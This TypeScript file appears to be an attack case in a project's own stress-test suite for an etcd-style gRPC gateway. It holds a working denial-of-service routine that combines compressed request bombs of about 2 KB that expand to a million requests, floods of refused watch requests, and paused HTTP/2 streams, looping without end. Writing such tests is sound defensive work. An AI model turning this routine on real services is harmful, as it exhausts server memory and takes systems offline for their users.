/** A client has watch streams paused, fills them with requests that take long to read and get no answer, and lets all go on. */
import { connect } from "node:http2";
import { setTimeout as sleep } from "node:timers/promises";
import { readTlsFiles } from "../../src/cli/tls-files.ts";
import { rpcs } from "../../src/gateway/messages/etcd-api.ts";
import { zipped } from "../../src/gateway/testing/frame-caller.ts";
import { encodeFrame } from "../../src/grpc/protobuf/message-type.ts";
import type { ClientAttack } from "./client-attacks.ts";

const STREAMS = 8;
const PHASE_MS = 1_000;

function repeated(bytes: Buffer, count: number): Buffer {
  return Buffer.alloc(bytes.length * count, bytes);
}

/** 2 KB that unpack to a million empty requests to create, and last one to cancel what is not there. */
function packedFrame(): Buffer {
  const message = repeated(Buffer.of(0x0a, 0), 2 ** 20);
  message[message.length - 2] = 0x12;
  return zipped(message);
}

export const heldRequests: ClientAttack = {
  name: "held-requests",
  what: "densely compressed requests pile up on streams that are paused, and then go on",
  async run({ url, tls }) {
    // Each is refused, and the answers that nobody reads pause the stream.
    const refused = encodeFrame(rpcs.watch.request, { create_request: { key: "b", range_end: "a" } });
    const requests = Buffer.concat([repeated(refused, 20_000), repeated(packedFrame(), 300)]);
    const headers = { ":method": "POST", ":path": rpcs.watch.path, "content-type": "application/grpc" };
    for (;;) {
      const session = connect(url, readTlsFiles(tls ?? {})).on("error", () => {});
      const streams = Array.from({ length: STREAMS }, () =>
        session.request({ ...headers, "grpc-encoding": "gzip" }).on("error", () => {}),
      );
      for (const stream of streams) stream.write(requests);
      await sleep(PHASE_MS);
      for (const stream of streams) stream.resume();
      await sleep(PHASE_MS);
      session.destroy();
    }
  },
};
